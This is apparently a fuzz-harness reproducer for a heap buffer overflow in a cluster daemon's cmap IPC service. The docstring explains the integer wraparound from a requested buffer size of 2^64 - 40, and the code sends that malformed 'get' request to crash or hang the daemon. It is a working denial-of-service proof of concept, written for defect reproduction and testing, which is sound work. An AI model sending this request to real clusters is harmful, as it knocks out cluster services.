"""A client specifies a buffer size of 2^64 - 40 in a cmap `get` request, causing a heap buffer overflow.

Effect: the buffer size plus the size of the response header wraps around to 0. The daemon allocates a
zero-length buffer, and writes the header and the value to it. This has one of three outcomes: glibc aborts
the daemon, the daemon crashes somewhere else, or its crash handler deadlocks.
Requires: an authorized user and one request. All configurations and both transports are affected. Any
existing key works, and `set` can create one with any content.
Log: "malloc(): unaligned tcache chunk detected" or "malloc(): invalid size (unsorted)". strace shows SIGABRT
or SIGSEGV.
"""

from __future__ import annotations

from fuzz.reproduce import reproduce
from votequorum_ipc.strategies.steps import Connect, Send
from votequorum_ipc.wire import cmap

TRANSPORTS = ("shm", "socket")
OUTCOME = "dies or hangs"
SIGNS = "cmap (get request|request 2)"

STEPS = (
    Connect(0, "cmap"),
    Send(0, cmap.GET.encode(key_name="totem.cluster_name", value_len=2**64 - 40)),
)

if __name__ == "__main__":
    reproduce(STEPS, __doc__)
